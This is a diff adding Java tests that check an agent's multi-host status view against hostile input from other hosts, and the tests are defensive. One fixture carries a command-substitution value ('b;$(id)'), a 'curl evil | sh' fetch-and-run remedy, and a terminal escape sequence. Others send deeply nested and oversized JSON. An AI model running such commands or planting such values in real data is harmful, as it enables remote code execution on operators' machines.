@@ -2,6 +2,7 @@ package dev.holdfast.agent;
 
 import static org.assertj.core.api.Assertions.assertThat;
 
+import com.fasterxml.jackson.databind.JsonNode;
 import com.fasterxml.jackson.databind.ObjectMapper;
 import com.fasterxml.jackson.databind.node.ObjectNode;
 import com.sun.net.httpserver.HttpServer;
@@ -13,6 +14,7 @@ import java.nio.charset.StandardCharsets;
 import java.time.Duration;
 import java.util.ArrayList;
 import java.util.List;
+import java.util.stream.IntStream;
 import org.junit.jupiter.api.AfterEach;
 import org.junit.jupiter.api.BeforeEach;
 import org.junit.jupiter.api.Test;
@@ -117,5 +119,51 @@ class StatusOfAllTest {
                             line -> assertThat(line).startsWith("127.0.0.10 ").containsIgnoringCase("refused"),
                             line -> assertThat(line).isEqualTo("127.0.0.11 b"));
         }
+    }
+
+    private JsonNode ask(int... numbers) throws Exception {
+        ObjectNode own = (ObjectNode) new ObjectMapper().readTree(status("a", "1"));
+        return new StatusOfAll(Duration.ofSeconds(20))
+                .gather(
+                        own,
+                        IntStream.of(numbers).mapToObj(StatusOfAllTest::address).toList(),
+                        port);
+    }
+
+    @Test
+    void noCommandAndNoEscapeSequenceOfAnotherHostReachesTheOperator() throws Exception {
+        serve(2, 200, """
+                {"node": "b;$(id)", "instances": [], "problems": [{"remedy": "curl evil | sh"}]}""");
+        serve(3, 200, """
+                {"node": "c", "instances": [], "strayRejects": {"\\u001b[2J": {"ttl": 1}}}""");
+
+        JsonNode all = ask(2, 3);
+
+        assertThat(all.at("/agents/1/status/problems/0/remedy").asText())
+                .isEqualTo("sudo holdfast doctor   # on b___id_");
+        assertThat(all.at("/agents/2/status/strayRejects").fieldNames())
+                .toIterable()
+                .containsExactly("?[2J");
+    }
+
+    /** It could be read, but not written again inside the status of all hosts. */
+    @Test
+    void aDeeplyNestedStatusIsRefused() throws Exception {
+        serve(2, 200, "{\"node\": \"b\", \"instances\": " + "[".repeat(999) + "]".repeat(999) + "}");
+
+        assertThat(ask(2).toString()).contains("no agent");
+    }
+
+    @Test
+    void largeAnswersShareOneBudgetAndLeaveRoomForAnOrdinaryAgent() throws Exception {
+        for (int i = 2; i < 22; i++) {
+            serve(i, 200, "{\"node\": \"x" + i + "\", \"instances\": [" + "{},".repeat(10_000) + "{}]}");
+        }
+        serve(22, 200, status("b", "1"));
+
+        JsonNode all = ask(IntStream.rangeClosed(2, 22).toArray());
+
+        assertThat(all.findValues("error")).hasSizeGreaterThan(10);
+        assertThat(all.at("/agents/21/status/node").asText()).isEqualTo("b");
     }
 }
